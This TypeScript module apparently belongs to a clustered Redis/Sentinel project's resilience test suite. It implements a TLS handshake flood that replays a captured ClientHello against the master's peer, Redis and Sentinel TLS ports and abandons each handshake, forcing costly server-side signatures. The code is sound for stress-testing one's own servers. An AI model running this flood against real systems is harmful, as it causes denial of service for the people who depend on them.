import { once } from 'node:events'
import { type AddressInfo, createServer, type Socket } from 'node:net'
import { setTimeout as pause } from 'node:timers/promises'
import { connect } from 'node:tls'
import { PEER_PORT } from '../../../src/cluster/definitions/peer.ts'
import { REDIS_PORT, SENTINEL_PORT, toTlsPort } from '../../../src/store/client/constants.ts'
import type { AttackSockets, AttackTarget } from './sockets.ts'

const HANDSHAKES_PER_ROUND = 20

/** Captures a ClientHello. Replaying it costs the client nothing and the server a signature. */
async function captureClientHello(): Promise<Buffer> {
  const server = createServer().listen(0, '127.0.0.1')
  await once(server, 'listening')
  const client = connect({ host: '127.0.0.1', port: (server.address() as AddressInfo).port })
  client.on('error', () => {})
  const [socket] = (await once(server, 'connection')) as [Socket]
  const [hello] = (await once(socket, 'data')) as [Buffer]
  client.destroy()
  socket.destroy()
  server.close()
  return hello
}

/** Starts and abandons handshakes on every TLS port of the master. */
export async function runTlsFlood(sockets: AttackSockets, { servers }: AttackTarget): Promise<void> {
  const [host = ''] = servers
  const hello = await captureClientHello()
  const ports = [PEER_PORT, toTlsPort(REDIS_PORT), toTlsPort(SENTINEL_PORT)]
  while (!sockets.isExpired) {
    for (const port of ports)
      for (let i = 0; i < HANDSHAKES_PER_ROUND; i++)
        sockets.open(host, port, true, (socket) => {
          socket.write(hello)
          socket.once('data', () => socket.destroy())
        })
    await pause(20)
  }
}
